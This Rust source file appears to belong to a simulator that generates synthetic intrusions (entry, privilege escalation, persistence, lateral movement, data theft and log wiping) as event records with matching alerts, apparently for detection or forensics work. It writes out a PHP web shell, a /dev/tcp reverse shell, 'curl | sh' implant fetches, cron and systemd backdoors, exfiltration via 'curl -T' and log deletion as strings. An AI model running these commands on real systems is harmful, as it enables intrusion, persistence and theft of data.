//! Composes an intrusion from an entry, an escalation, persistence, hops, a theft and the covering of tracks.
//!
//! Every intruder leaves a running implant that calls out, so some record always differs from ordinary life.

use std::net::IpAddr;
use std::ops::Range;

use crate::actor::{Actor, CACHE, SHOP, WIKI};
use crate::dice::Dice;
use crate::life::{self, BACKUP_KEY, PASSWORD_ADMIN, SECRETS};
use crate::world::Party::{Automation, Carrier, Intruder};
use crate::world::*;

#[derive(Clone, Copy, Debug, PartialEq)]
pub enum Entry {
    StolenKey,
    GuessedPassword,
    UploadedPage,
    LoggedFlaw,
    UnloggedFlaw,
    PoisonedDeployment,
    PoisonedJob,
    Insider,
}

#[derive(Clone, Copy, Debug, PartialEq)]
enum Escalation {
    None,
    Sudo,
    RootShell,
    Exploit,
    WritableJob,
}

/// An intruder who is not root falls back on the account's own crontab.
#[derive(Clone, Copy, Debug)]
enum Persistence {
    None,
    Cron,
    Unit,
    Profile,
    Key,
    Account,
}

#[derive(Clone, Copy, Debug)]
enum Theft {
    None,
    Secrets,
    Archive,
    Dump,
}

#[derive(Clone, Copy, Debug, PartialEq)]
enum Cover {
    None,
    NoHistory,
    WipeHistory,
    WipeLogs,
    DeleteImplant,
    Touch,
}

#[derive(Clone, Copy, Debug)]
enum Pace {
    Script,
    Person,
    Patient,
}

#[derive(Clone, Copy, Debug)]
pub struct Plan {
    pub entry: Entry,
    escalation: Escalation,
    persistence: Persistence,
    hops: usize,
    theft: Theft,
    cover: Cover,
    pace: Pace,
}

impl Plan {
    pub fn draw(dice: &mut Dice) -> Plan {
        use {Cover::*, Entry::*, Escalation::*, Persistence::*};
        Plan {
            entry: dice.pick(&[
                StolenKey,
                GuessedPassword,
                UploadedPage,
                LoggedFlaw,
                UnloggedFlaw,
                PoisonedDeployment,
                PoisonedJob,
                Insider,
            ]),
            escalation: dice.pick(&[
                Escalation::None,
                Sudo,
                Sudo,
                RootShell,
                RootShell,
                Exploit,
                WritableJob,
            ]),
            persistence: dice.pick(&[Persistence::None, Cron, Unit, Profile, Key, Account]),
            hops: dice.pick(&[0, 0, 1, 1, 2]),
            theft: dice.pick(&[Theft::None, Theft::Secrets, Theft::Archive, Theft::Dump]),
            cover: dice.pick(&[
                Cover::None,
                Cover::None,
                NoHistory,
                WipeHistory,
                WipeLogs,
                DeleteImplant,
                Touch,
            ]),
            pace: dice.pick(&[Pace::Script, Pace::Person, Pace::Person, Pace::Patient]),
        }
    }
}

pub struct Intrusion {
    pub plan: Plan,
    /// The events from the first contact to the start of the implant. The right entry is one of them.
    pub entry: Range<EventId>,
    pub hosts: Vec<Host>,
    /// The alerts that the intrusion could raise.
    pub alerts: Vec<Alert>,
    /// Where the implant comes from, and where stolen data goes.
    server: IpAddr,
    implant: &'static str,
    /// The account and the key with which the intruder comes back.
    way_back: Option<(&'static str, Option<&'static str>)>,
}

impl Intrusion {
    pub fn carry_out(world: &mut World, plan: Plan, time_ms: i64) -> Intrusion {
        let (client, other) = (world.new_address(), world.new_address());
        let mut intrusion = Intrusion {
            plan,
            entry: world.events.len()..0,
            hosts: Vec::new(),
            alerts: Vec::new(),
            server: world.dice.pick(&[client, other, other]),
            implant: world.dice.pick(&[
                "/tmp/.cache/kworker",
                "/var/tmp/updater",
                "/dev/shm/.s",
                "/srv/app/.bin/agent",
            ]),
            way_back: None,
        };
        let mut shell = intrusion.enter(world, client, time_ms);
        intrusion.arrive(world, &mut shell);
        intrusion.plant(world, &mut shell);
        intrusion.entry.end = world.events.len();
        let mut root = intrusion.escalate(world, &mut shell);
        let strongest = root.as_mut().unwrap_or(&mut shell);
        intrusion.persist(world, strongest);
        intrusion.spread(world, strongest, &[Host::Db, Host::Ops][..plan.hops]);
        intrusion.cover(world, strongest);
        if let Some(root) = root {
            shell.by.time_ms = root.exit(world);
        }
        let left_ms = if shell.is_service {
            shell.by.time_ms
        } else {
            shell.exit(world)
        };
        intrusion.come_back(world, left_ms);
        intrusion
    }

    fn enter(&mut self, world: &mut World, client: IpAddr, time_ms: i64) -> Actor {
        let (host, has_terminal) = (world.dice.pick(&[Host::Web, Host::App]), !world.dice.one_in(4));
        let shell = match self.plan.entry {
            Entry::StolenKey => {
                let account = world.dice.pick(&["alice", "carol", "deploy"]);
                Actor::new(Intruder, host, account, time_ms).log_in(
                    world,
                    client,
                    Some(account),
                    has_terminal,
                )
            }
            Entry::GuessedPassword => {
                let mut guesser = Actor::new(Intruder, host, PASSWORD_ADMIN, time_ms);
                for _ in 0..world.dice.roll(12..160) {
                    guesser.fail_login(world, client);
                }
                guesser.log_in(world, client, None, has_terminal)
            }
            Entry::UploadedPage => {
                let mut server = Actor::in_service(Intruder, SHOP, time_ms);
                let page = world
                    .dice
                    .pick(&["/uploads/avatar.php", "/uploads/photo7.jpg.php"]);
                let path = format!("/var/www/shop{page}");
                server.request(world, client, life::UPLOAD, 200);
                server.write(world, &path, Content::Page("<?php system($_POST['c']); ?>"));
                self.alerts.push(server.alert(Object::File(path)));
                server.driver = Some((client, format!("POST {page}")));
                server
            }
            Entry::LoggedFlaw => {
                let mut server = Actor::in_service(Intruder, WIKI, time_ms);
                let line = world.dice.pick(&[life::RENDER, "POST /api/setup/validate"]);
                server.request(world, client, line, 500);
                server.driver = Some((client, line.to_owned()));
                server
            }
            // No log has the client's address in the other entries, so no alert names it.
            Entry::UnloggedFlaw => return Actor::in_service(Intruder, CACHE, time_ms),
            Entry::PoisonedDeployment => return life::deploy(world, Carrier, host, time_ms),
            Entry::PoisonedJob => {
                return hijack_job(world, host, "deploy", "/opt/tools/update-plugins", time_ms);
            }
            Entry::Insider => return life::log_in(world, Intruder, "carol", host, OFFICE, time_ms),
        };
        self.alerts.push(shell.alert(Object::Address(client)));
        shell
    }

    fn arrive(&mut self, world: &mut World, shell: &mut Actor) {
        self.hosts.push(shell.by.host);
        self.take_over(world, shell);
        for line in ["id", "uname -a", "ls -la /home"] {
            if world.dice.one_in(2) {
                shell.run(world, line);
            }
        }
    }

    fn take_over(&self, world: &mut World, shell: &mut Actor) {
        shell.by.party = Intruder;
        shell.pause_ms_max = match self.plan.pace {
            Pace::Script => 2 * SECOND,
            Pace::Person => MINUTE,
            Pace::Patient => 25 * MINUTE,
        };
        if self.plan.cover == Cover::NoHistory && shell.keeps_history {
            shell.keeps_history = false;
            shell.run(world, "unset HISTFILE");
        }
    }

    fn plant(&mut self, world: &mut World, shell: &mut Actor) {
        let (path, server) = (self.implant, self.server);
        let download = world.dice.pick(&["curl -so", "wget -qO"]);
        let mut client = shell.run(world, &format!("{download} {path} http://{server}/a"));
        client
            .connect(world, server, 80)
            .write(world, path, Content::Program);
        if shell.is_service && download.starts_with("curl") && world.dice.one_in(2) {
            client.act(world, Action::Print("curl: no version information available"));
        }
        shell
            .run(world, &format!("chmod +x {path}"))
            .write(world, path, Content::Program);
        let mut implant = shell.run(world, &format!("nohup {path} &"));
        implant.stay(world).connect(world, server, 443);
        self.alerts.push(client.alert(Object::File(path.to_owned())));
        self.alerts.extend(
            [Object::Process, Object::Account, Object::Address(server)].map(|object| implant.alert(object)),
        );
    }

    /// Returns a root shell, if the plan has one.
    fn escalate(&self, world: &mut World, shell: &mut Actor) -> Option<Actor> {
        let mut root = match self.plan.escalation {
            Escalation::None | Escalation::Sudo => return None,
            Escalation::RootShell if shell.has_terminal => {
                let line = world.dice.pick(&["sudo -i", "sudo bash", "su -"]);
                shell.run(world, line)
            }
            Escalation::RootShell => shell
                .run(world, "sudo find /etc/hostname -exec /bin/sh ;")
                .spawn(world, "/bin/sh"),
            Escalation::Exploit => {
                let mut curl = shell.run(world, &format!("curl -so /tmp/pk.py http://{}/pk", self.server));
                curl.connect(world, self.server, 80)
                    .write(world, "/tmp/pk.py", Content::Data);
                let mut root = shell
                    .run(world, "python3 /tmp/pk.py")
                    .spawn_as(world, "root", "/bin/sh");
                root.keeps_history = false;
                root
            }
            Escalation::WritableJob => {
                let (script, line) = (
                    "/opt/tools/cleanup.sh",
                    format!("bash -i >& /dev/tcp/{}/4444 0>&1", self.server),
                );
                shell.run(world, &format!("echo '{line}' >> {script}")).write(
                    world,
                    script,
                    Content::Script(line),
                );
                let next_ms = shell.by.time_ms + world.dice.roll(2 * MINUTE..HOUR);
                let mut root =
                    hijack_job(world, shell.by.host, "root", script, next_ms).spawn(world, "bash -i");
                root.connect(world, self.server, 4444);
                root
            }
        };
        self.take_over(world, &mut root);
        Some(root)
    }

    /// What precedes a command that needs root. None: the intruder cannot run one.
    fn root_prefix(&self) -> Option<&'static str> {
        match self.plan.escalation {
            Escalation::None => None,
            Escalation::Sudo => Some("sudo "),
            _ => Some(""),
        }
    }

    fn persist(&mut self, world: &mut World, shell: &mut Actor) {
        let fetch = format!("curl -s http://{}/b|sh", self.server);
        let command = match self.plan.cover {
            Cover::DeleteImplant => fetch,
            _ => world.dice.pick(&[fetch, self.implant.to_owned()]),
        };
        let mut install = |world: &mut World, line: String, path: &str, command: &str| {
            let mut writer = shell.run(world, &line);
            writer.write(world, path, Content::Startup(command.to_owned()));
            writer
        };
        let (writer, path) = match (self.plan.persistence, self.root_prefix()) {
            (Persistence::None, _) => return,
            (_, None) => {
                let path = format!("/var/spool/cron/crontabs/{}", shell.by.user);
                let mut writer = shell.run(world, &format!("echo '0 * * * * {command}' | crontab -"));
                writer.write(world, &path, Content::Startup(command.clone()));
                self.call_hourly(world, &writer, &command);
                (writer, path)
            }
            (Persistence::Cron, Some(sudo)) => {
                let path = "/etc/cron.d/sysstat2";
                let writer = install(
                    world,
                    format!("echo '0 * * * * root {command}' | {sudo}tee {path}"),
                    path,
                    &command,
                );
                self.call_hourly(world, &writer, &command);
                (writer, path.to_owned())
            }
            (Persistence::Profile, Some(sudo)) => {
                let path = "/root/.zprofile";
                (
                    install(
                        world,
                        format!("echo '{command}' | {sudo}tee -a {path}"),
                        path,
                        &command,
                    ),
                    path.to_owned(),
                )
            }
            (Persistence::Unit, Some(sudo)) => {
                let path = "/etc/systemd/system/netmon.service";
                let writer = install(world, format!("{sudo}tee {path}"), path, self.implant);
                let mut daemon = shell
                    .run(world, &format!("{sudo}systemctl enable --now netmon"))
                    .start_unit(world, "netmon.service", self.implant);
                daemon.stay(world).connect(world, self.server, 443);
                self.alerts.push(daemon.alert(Object::Process));
                (writer, path.to_owned())
            }
            (Persistence::Key, Some(sudo)) => {
                let path = in_home("root", ".ssh/authorized_keys");
                let mut writer = shell.run(world, &format!("{sudo}tee -a {path}"));
                writer.authorize(world, "root", "support");
                self.way_back = Some(("root", Some("support")));
                (writer, path)
            }
            (Persistence::Account, Some(sudo)) => {
                shell
                    .run(world, &format!("{sudo}/usr/sbin/useradd -m -G sudo support"))
                    .add_account(world, "support");
                self.way_back = Some(("support", None));
                return;
            }
        };
        self.alerts.push(writer.alert(Object::File(path)));
    }

    fn call_hourly(&self, world: &mut World, writer: &Actor, command: &str) {
        for hour in writer.by.time_ms / HOUR + 1..=world.now_ms / HOUR {
            let mut cron = writer.cause(writer.by.host, writer.by.user);
            cron.by.time_ms = hour * HOUR;
            cron.start_job(world, &command.replace('|', " | "))
                .connect(world, self.server, 80);
        }
    }

    /// Hops along the route with the key of the backups, and steals at its end.
    fn spread(&mut self, world: &mut World, shell: &mut Actor, route: &[Host]) {
        let Some((next, rest)) = route.split_first() else {
            return self.steal(world, shell);
        };
        shell
            .run(world, &format!("cat {BACKUP_KEY}"))
            .read(world, BACKUP_KEY);
        let mut remote = shell.ssh(world, &format!("-i {BACKUP_KEY} "), *next, "backup", "backup");
        self.arrive(world, &mut remote);
        if world.dice.one_in(2) {
            self.plant(world, &mut remote);
        }
        self.spread(world, &mut remote, rest);
        shell.by.time_ms = remote.exit(world);
    }

    fn steal(&mut self, world: &mut World, shell: &mut Actor) {
        let (line, path) = match self.plan.theft {
            Theft::None => return,
            Theft::Secrets => (format!("cp {SECRETS} /tmp/.e"), "/tmp/.e"),
            Theft::Archive => ("tar czf /tmp/a.tgz /srv/app".to_owned(), "/tmp/a.tgz"),
            Theft::Dump => ("pg_dump shop > /var/tmp/s.sql".to_owned(), "/var/tmp/s.sql"),
        };
        let mut collector = shell.run(world, &line);
        collector.read(world, SECRETS).write(world, path, Content::Data);
        shell
            .run(world, &format!("curl -T {path} http://{}/u", self.server))
            .read(world, path)
            .connect(world, self.server, 80);
        match world.dice.one_in(2) {
            true => {
                shell
                    .run(world, &format!("rm {path}"))
                    .act(world, Action::Delete(path.to_owned()));
            }
            false => self.alerts.push(collector.alert(Object::File(path.to_owned()))),
        }
    }

    fn cover(&self, world: &mut World, shell: &mut Actor) {
        let path = self.implant.to_owned();
        let (line, action) = match (self.plan.cover, self.root_prefix()) {
            (Cover::WipeHistory, _) if shell.keeps_history => {
                shell.keeps_history = false;
                ("cat /dev/null > ~/.bash_history".to_owned(), Action::WipeHistory)
            }
            (Cover::WipeLogs, Some(sudo)) => (
                format!("{sudo}rm -rf /var/log/journal /var/log/auth.log /var/log/syslog"),
                Action::WipeLogs,
            ),
            (Cover::DeleteImplant, _) => (format!("rm {path}"), Action::Delete(path)),
            (Cover::Touch, _) => (
                format!("touch {path}"),
                Action::Write {
                    path,
                    content: Content::Program,
                },
            ),
            _ => return,
        };
        shell.run(world, &line).act(world, action);
    }

    fn come_back(&mut self, world: &mut World, left_ms: i64) {
        let Some((account, key)) = self.way_back else {
            return;
        };
        let (from, time_ms) = (
            world.new_address(),
            left_ms + world.dice.roll(5 * MINUTE..4 * HOUR),
        );
        let mut shell = Actor::new(Intruder, self.hosts[0], account, time_ms).log_in(world, from, key, true);
        self.alerts
            .extend([shell.alert(Object::Address(from)), shell.alert(Object::Account)]);
        shell
            .run(world, "sudo cat /etc/shadow")
            .read(world, "/etc/shadow");
        shell.exit(world);
    }
}

/// Adds a job that has always run twice a day, and has the intruder's code from this time on. Returns that first run.
fn hijack_job(world: &mut World, host: Host, user: &'static str, script: &str, time_ms: i64) -> Actor {
    const PERIOD_MS: i64 = 12 * HOUR;
    Actor::new(Automation, host, user, INSTALLED_MS).write(
        world,
        script,
        Content::Script("make -C /opt/tools".to_owned()),
    );
    let runs = (START_MS + time_ms % PERIOD_MS..world.now_ms).step_by(PERIOD_MS as usize);
    let mut run = |party, run_ms| {
        let mut job = Actor::new(party, host, user, run_ms).start_job(world, script);
        job.run(world, "make -C /opt/tools");
        job
    };
    for run_ms in runs.filter(|run_ms| *run_ms != time_ms) {
        run(if run_ms < time_ms { Automation } else { Carrier }, run_ms);
    }
    run(Carrier, time_ms)
}
